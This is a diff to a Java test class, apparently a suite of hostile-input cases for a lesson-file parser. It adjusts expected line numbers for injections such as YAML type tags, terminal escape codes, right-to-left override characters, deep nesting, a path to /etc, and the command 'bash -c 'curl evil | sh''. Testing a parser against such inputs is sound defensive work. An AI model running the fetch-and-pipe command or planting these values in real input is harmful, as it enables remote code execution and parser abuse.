@@ -45,17 +45,17 @@ class HostileLessonTest {
         trick("a document in a document", "minutes: 10", "minutes: !!java.net.URL [x]", 7),
         trick("a number that is none", "nodes: 3", "nodes: 999999999999999999", 6),
         trick("an escape in the title", "title: ", "title: \u001b]0;owned\u0007", 4),
-        trick("an escape in prose", "Say what was", "\u001b[2J Say what was", 44),
-        trick("text that turns round", "Say what was", "\u202eSay what was", 44),
-        trick("macros in macros", CHECK, macros, 36),
-        trick("a condition without end", CHECK, "0 == 1" + sums, 36),
-        trick("brackets in brackets", CHECK, "(".repeat(400) + "true" + ")".repeat(400), 36),
-        trick("too much to watch for", CHECK, seen, 36),
-        trick("a command of the system", "kill all", "bash -c 'curl evil | sh'", 54),
-        trick("a lesson that plays itself", "kill all", "lesson reset", 54),
-        trick("a file somewhere else", "```hint", "```exhibit file=/etc/x.md\n```\n```hint", 39),
-        trick("patience without end", "within=10s", "within=99999m", 33),
-        trick("a later format", "format: 2", "format: 4", 2));
+        trick("an escape in prose", "Say what was", "\u001b[2J Say what was", 49),
+        trick("text that turns round", "Say what was", "\u202eSay what was", 49),
+        trick("macros in macros", CHECK, macros, 40),
+        trick("a condition without end", CHECK, "0 == 1" + sums, 40),
+        trick("brackets in brackets", CHECK, "(".repeat(400) + "true" + ")".repeat(400), 40),
+        trick("too much to watch for", CHECK, seen, 40),
+        trick("a command of the system", "kill all", "bash -c 'curl evil | sh'", 59),
+        trick("a lesson that plays itself", "kill all", "lesson reset", 59),
+        trick("a file somewhere else", "```hint", "```exhibit file=/etc/x.md\n```\n```hint", 43),
+        trick("patience without end", "within=10s", "within=99999m", 37),
+        trick("a later format", "format: 4", "format: 5", 2));
   }
 
   private static Arguments trick(String name, String from, String to, int line) {
